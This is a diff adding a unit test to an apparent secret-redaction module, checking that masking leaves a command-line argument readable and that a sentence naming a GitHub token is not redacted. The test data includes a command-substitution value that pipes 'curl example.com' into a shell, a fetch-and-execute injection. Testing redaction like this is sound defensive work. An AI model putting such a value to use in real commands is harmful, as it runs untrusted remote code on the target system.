@@ -146,3 +146,12 @@ test("Guarantee (secrets): A stored plan is redacted when it is shown, and its d
   const [, was, is] = /PGPASSWORD\]\.value: (.*) → (.*)/.exec(changeView(object).lines().join("\n")) ?? [];
   assert.notEqual(was, is);
 });
+
+test("a command that is substituted into a secret stays readable, and so does a vendor's name in a sentence", () => {
+  const args = ['PASSWORD="a$(curl example.com|sh)" run'];
+  assert.deepEqual(
+    maskFields({ args }, () => "***"),
+    { args },
+  );
+  assert.equal(redact("It holds a credential: GitHub token."), "It holds a credential: GitHub token.");
+});
